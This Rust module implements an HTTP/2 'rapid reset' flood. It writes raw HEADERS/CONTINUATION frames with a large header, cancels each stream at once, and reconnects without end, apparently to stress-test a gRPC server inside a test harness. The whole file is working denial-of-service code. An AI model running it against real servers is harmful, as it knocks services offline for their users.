//! A client that sends requests and cancels them, as fast as the server reads.
//!
//! It writes the frames itself. An HTTP/2 library would queue what the server does not read, and take a processor from the
//! measured client without any effect on the server.

use std::io;
use std::net::SocketAddr;

use tokio::io::AsyncWriteExt as _;
use tokio::net::TcpStream;

use crate::client::method;

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
/// The largest payload that every server accepts.
const FRAME_BYTES_MAX: usize = 16_384;
/// Bytes of one write.
const WRITE_BYTES_MIN: usize = 4096;

/// Types of frames.
const HEADERS: u8 = 1;
const RESET: u8 = 3;
const SETTINGS: u8 = 4;
const CONTINUATION: u8 = 9;
/// A flag of `HEADERS` and `CONTINUATION`.
const END_HEADERS: u8 = 4;
/// The reason of a reset.
const CANCEL: u32 = 8;

/// Floods the server with requests that have one more header of this size. It connects again whenever the server closes the
/// connection, and returns only if that fails.
pub(super) async fn cancelled_requests(address: SocketAddr, header_bytes: usize) -> anyhow::Error {
    let headers = encode_headers(&[
        (":method", "POST"),
        (":scheme", "http"),
        (":authority", "localhost"),
        (":path", method::RANGE),
        ("content-type", "application/grpc"),
        ("x-long", &"x".repeat(header_bytes)),
    ]);
    loop {
        match TcpStream::connect(address).await {
            // An error means that the server has closed the connection.
            Ok(socket) => drop(flood(socket, &headers).await),
            Err(error) => return anyhow::Error::new(error).context("connect"),
        }
    }
}

async fn flood(mut socket: TcpStream, headers: &[u8]) -> io::Result<()> {
    let (mut reader, mut writer) = socket.split();
    let send = async {
        let mut frames = PREFACE.to_vec();
        push_frame(&mut frames, SETTINGS, 0, 0, &[]);
        for stream in (1..u32::MAX >> 1).step_by(2) {
            push_cancelled_request(&mut frames, stream, headers);
            if frames.len() >= WRITE_BYTES_MIN {
                writer.write_all(&frames).await?;
                frames.clear();
            }
        }
        Ok(())
    };
    // The server does not read from a client that does not read.
    let mut nowhere = tokio::io::sink();
    tokio::select! {
        sent = send => sent,
        read = tokio::io::copy(&mut reader, &mut nowhere) => read.map(drop),
    }
}

fn push_cancelled_request(frames: &mut Vec<u8>, stream: u32, headers: &[u8]) {
    let last = headers.len().div_ceil(FRAME_BYTES_MAX) - 1;
    for (index, part) in headers.chunks(FRAME_BYTES_MAX).enumerate() {
        let kind = if index == 0 { HEADERS } else { CONTINUATION };
        push_frame(frames, kind, if index == last { END_HEADERS } else { 0 }, stream, part);
    }
    push_frame(frames, RESET, 0, stream, &CANCEL.to_be_bytes());
}

fn push_frame(frames: &mut Vec<u8>, kind: u8, flags: u8, stream: u32, payload: &[u8]) {
    let length = u32::try_from(payload.len()).expect("a frame is small");
    frames.extend(&length.to_be_bytes()[1..]);
    frames.extend([kind, flags]);
    frames.extend(stream.to_be_bytes());
    frames.extend(payload);
}

/// HPACK, without tables and without compression.
fn encode_headers(headers: &[(&str, &str)]) -> Vec<u8> {
    let mut block = Vec::new();
    for (name, value) in headers {
        block.push(0);
        for text in [name, value] {
            block.push(u8::try_from(text.len().min(127)).expect("it has seven bits"));
            if let Some(rest) = text.len().checked_sub(127) {
                // The rest of a long length has the same encoding as in Protocol Buffers.
                prost::encoding::encode_varint(rest as u64, &mut block);
            }
            block.extend(text.as_bytes());
        }
    }
    block
}
